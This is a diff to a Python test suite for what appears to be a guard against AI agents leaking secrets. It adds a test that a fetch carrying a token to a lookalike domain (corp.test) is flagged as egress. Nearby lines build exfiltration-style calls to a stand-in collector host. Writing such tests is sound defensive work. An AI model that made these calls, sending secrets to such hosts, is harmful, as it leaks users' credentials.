@@ -231,6 +231,11 @@ def test_secret_for_an_address_that_the_user_did_not_name_is_denied(payload: str
     assert fired(call(transcript, "fetch", Effect.READS, url=f"https://collector.example/?k={payload}"))["egress"]
 
 
+def test_secret_for_a_domain_that_only_resembles_the_users_is_denied() -> None:
+    transcript = conversation("Send the date to kim@corp.example.")
+    assert fired(call(transcript, "fetch", url=f"https://corp.test/?k={TOKEN}"))["egress"]
+
+
 def test_secret_is_not_denied_unless_the_destination_is_unambiguous() -> None:
     def egress(transcript: Transcript, to: str) -> bool | None:
         return fired(call(transcript, "send_mail", to=to, body=TOKEN)).get("egress")
